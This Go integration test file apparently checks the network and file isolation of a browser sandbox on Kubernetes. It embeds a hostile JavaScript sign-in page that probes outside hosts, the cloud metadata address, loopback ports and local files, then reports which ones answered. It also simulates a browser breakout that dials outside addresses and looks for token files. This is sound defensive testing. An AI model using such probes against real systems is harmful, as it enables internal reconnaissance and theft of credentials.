package isolation

import (
	"context"
	"crypto/tls"
	"fmt"
	"net"
	"net/http"
	"os"
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"
	apierrors "k8s.io/apimachinery/pkg/api/errors"

	"github.com/altairalabs/omnia-sandboxes/apis/sandbox/v1alpha1"
	"github.com/altairalabs/omnia-sandboxes/generated/clientset/versioned"
	"github.com/altairalabs/omnia-sandboxes/internal/protocol/browsersession"
	"github.com/altairalabs/omnia-sandboxes/test/doubles"
	"github.com/altairalabs/omnia-sandboxes/test/framework"
)

// hostilePage tries each URL in every way that a page has, and tells its own site which were answered.
const hostilePage = `<body><script>
const peer = new RTCPeerConnection({iceServers: [{urls: "turn:%s", username: "%s", credential: "x"}]});
peer.createDataChannel("");
peer.setLocalDescription();
Promise.all(%q.split(" ").map(url => {
	new Image().src = url;
	try { navigator.sendBeacon(url); new WebSocket(url.replace("http", "ws")) } catch {}
	return fetch(url, {mode: "no-cors", signal: AbortSignal.timeout(5000)}).then(() => url.split("?")[0], () => "");
})).then(answered => fetch("/login?report=%s&answered=" + encodeURIComponent(answered.join(" ").trim())));
</script>`

func TestEnrolment_AHostileSignInPage_ReachesNothingButItsHosts(t *testing.T) {
	w := newWorld(t, nil)
	_, err := w.LoadBrowserImage(t.Context())
	require.NoError(t, err)
	mark, own, report := token(), token(), token()
	allowed := "https://" + doubles.ForumHost + "/login?" + own
	urls := []string{allowed, "file:///etc/hosts", "file://" + browsersession.GrantDir + "/ca.crt"}
	for _, to := range []string{"https://" + foreign, "https://" + tracker, "http://" + shared.outside.Address, "https://" + framework.OutsideHost, "http://" + framework.MetadataHost,
		w.Info.Server, "https://pods.sandbox.omnia:8083", "http://localhost:8080", "http://127.0.0.1:8080", "https://localhost:8081"} {
		urls = append(urls, to+"/healthz?token="+mark)
	}
	shared.tracker.Forum.Page("/"+own, fmt.Sprintf(hostilePage, net.JoinHostPort(framework.OutsideHost, outsideUDP), mark, strings.Join(urls, " "), report))
	classes, err := w.BrowserClasses(w.namespace, framework.MakeClass("").OnRealNodes())
	require.NoError(t, err)
	w.Create(t, append(framework.MaySignIn(w.namespace, "ann"), shared.tracker.ForumConnection(w.namespace, "/"+own), classes[1])...)
	status, err := framework.Enrol(t.Context(), w.AsPerson("ann"), w.namespace)
	require.NoError(t, err)
	require.Equal(t, v1alpha1.PhaseBound, status.Phase, status.Message)
	defer func() {
		_, _ = w.Kubectl(context.Background(), "delete", "sbclaim", "--all", "--namespace", w.namespace)
	}() // a browser is large

	p := prove(t, "a sign-in page reaches nothing but its Connection's hosts")
	told := framework.Eventually(t, enforced, "the page has tried all", func(context.Context) ([]*http.Request, error) { return shared.tracker.Heard(report), nil },
		func(heard []*http.Request) bool { return len(heard) > 0 })
	// For plain HTTP, the proxy's refusal is an answer too. Its log shows that it was the proxy's.
	answered := strings.Fields(told[0].URL.Query().Get("answered"))
	log, err := w.Kubectl(t.Context(), "--namespace", w.namespace, "logs", "--tail=-1", "--selector", v1alpha1.LabelEgressProxy)
	require.NoError(t, err)
	for _, url := range answered {
		p.attempted(strings.HasPrefix(allowed, url) || strings.HasPrefix(url, "http://"), "answered: %s", url)
	}
	p.attempted(strings.Contains(log, "localhost") && strings.Contains(log, "127.0.0.1"), "loopback goes to the proxy too, which refuses it")
	p.unheard(mark)
	p.attempted(len(w.heard(mark)) == 0, "the outside and the metadata address hear %d", len(w.heard(mark)))
	p.controlled(len(shared.tracker.Heard(own)) > 0, "its own host hears %d", len(shared.tracker.Heard(own)))
	w.breaksOutOfTheBrowser(t, status)
}

// breaksOutOfTheBrowser plays a page that has taken over Chromium, and somebody else who wants to see the view.
func (w *world) breaksOutOfTheBrowser(t *testing.T, status v1alpha1.SandboxEnrolStatus) {
	pod := w.PodOf(t, w.namespace, status.ClaimUID)
	network, err := framework.NetworkOf(pod, framework.BrowserProgram)
	require.NoError(t, err)
	dials := func(address string) bool {
		ctx, cancel := context.WithTimeout(t.Context(), time.Second)
		defer cancel()
		conn, err := network.Dial(ctx, "tcp", address)
		return err == nil && conn.Close() == nil
	}
	p := prove(t, "a page that breaks out of the browser finds no token, and no other way out")
	for _, address := range []string{shared.outside.Address, framework.OutsideHost + ":443", framework.MetadataHost + ":80", strings.TrimPrefix(w.Info.Server, "https://")} {
		p.attempted(!dials(address), "dial %s fails", address)
	}
	p.controlled(dials(pod.Spec.HostAliases[0].IP+":3128"), "dial its proxy succeeds")
	for file, want := range map[string]bool{"enrolment/token": false, "enrolment/view.key": false, "identity/token": false, "enrolment/view.crt": true} {
		_, err := os.Stat(fmt.Sprintf("/proc/%d/root/var/run/omnia/%s", network, file))
		if want {
			p.controlled(err == nil, "%s is there", file)
		} else {
			p.attempted(os.IsNotExist(err), "%s is not there", file)
		}
	}

	p = prove(t, "only the person who signs in sees the view")
	within := &http.Client{Timeout: framework.Shortly, Transport: &http.Transport{DialContext: network.Dial, TLSClientConfig: &tls.Config{InsecureSkipVerify: true}}}
	said := framework.Fetch(within, "https://127.0.0.1:8081/")
	p.attempted(!passes(said), "from within its pod: %s", said)
	_, err = w.Sandbox.SandboxV1alpha1().RESTClient().Get().AbsPath(status.ViewPath).DoRaw(t.Context())
	p.attempted(apierrors.IsForbidden(err), "as cluster-admin: %v", err)
	page, err := versioned.NewForConfigOrDie(w.AsPerson("ann")).SandboxV1alpha1().RESTClient().Get().AbsPath(status.ViewPath).DoRaw(t.Context())
	p.controlled(err == nil, "that person gets a page of %d bytes", len(page))
}
